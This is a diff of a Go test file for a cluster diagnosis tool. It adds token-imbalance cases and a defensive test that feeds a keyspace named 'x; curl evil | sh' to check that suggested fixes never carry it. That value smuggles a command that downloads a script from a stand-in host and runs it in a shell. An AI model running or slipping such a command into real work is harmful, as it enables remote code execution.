@@ -406,6 +406,9 @@ func TestRules(t *testing.T) {
 			c.Keyspaces[0].Owns["id5"] = 0.3
 			*c.Nodes[4].LoadBytes = 60 * gib
 		}, "warning token-imbalance [10.0.0.2]", "owns 70% of keyspace shop, but its fair share is 50%"},
+		{func(c *Cluster, _ *Node) { skewSlightly(c, 0) }, "warning token-imbalance [10.0.0.2]",
+			"owns 55% of keyspace shop, but its fair share is 50%"},
+		{func(c *Cluster, _ *Node) { skewSlightly(c, gib) }, "", ""},
 		{func(c *Cluster, n *Node) {
 			c.Keyspaces[0].Owns["id2"], n.TokenCount = 1, 32
 		}, "", ""},
@@ -590,6 +593,51 @@ func TestCriticalFindingsComeFirst(t *testing.T) {
 	}
 	if want := []string{"disk-space", "incomplete", "disk-growth"}; !slices.Equal(rules, want) {
 		t.Errorf("got %v, want %v", rules, want)
+	}
+}
+
+// skewSlightly gives each node one token and some data, and one node a tenth more than its share.
+func skewSlightly(c *Cluster, loadBytes int64) {
+	for i := range c.Nodes {
+		c.Nodes[i].TokenCount = 1
+		c.Nodes[i].LoadBytes = &loadBytes
+	}
+	c.Keyspaces[0].Owns["id2"] = 0.55
+	c.Keyspaces[0].Owns["id5"] = 0.45
+}
+
+// TestHostileNameReachesNoCommand has a JMX server that reports a keyspace whose name is a shell command.
+func TestHostileNameReachesNoCommand(t *testing.T) {
+	const hostile = "x; curl evil | sh"
+	replication := map[string]string{"replication_factor": "3"}
+	server := nodeFunc(func(_ context.Context, s *operation.Spec) (any, error) {
+		switch s {
+		case operation.Status.Spec:
+			return report.Ring{Members: []report.Member{healthy().Nodes[0].Member}}, nil
+		case operation.DescribeCluster.Spec:
+			return report.Cluster{Keyspaces: []report.Keyspace{
+				{Name: hostile, Class: "SimpleStrategy", Options: replication},
+				{Name: "shop", Class: "SimpleStrategy", Options: replication},
+			}}, nil
+		}
+		return nil, errors.New("not supported")
+	})
+
+	c, err := Collect(t.Context(), server, func(string) (operation.Node, error) { return server, nil }, time.Now())
+	if err != nil {
+		t.Fatal(err)
+	}
+
+	var fixes, problems string
+	for _, f := range Diagnose(c).Findings {
+		fixes += f.Fix + "\n"
+		problems += f.Problem + "\n"
+	}
+	if strings.Contains(fixes, "curl") || !strings.Contains(fixes, "ctl replication shop") {
+		t.Errorf("the fixes must name the valid keyspace, and only that:\n%s", fixes)
+	}
+	if !strings.Contains(problems, "invalid name") {
+		t.Errorf("the invalid name is not reported:\n%s", problems)
 	}
 }
 
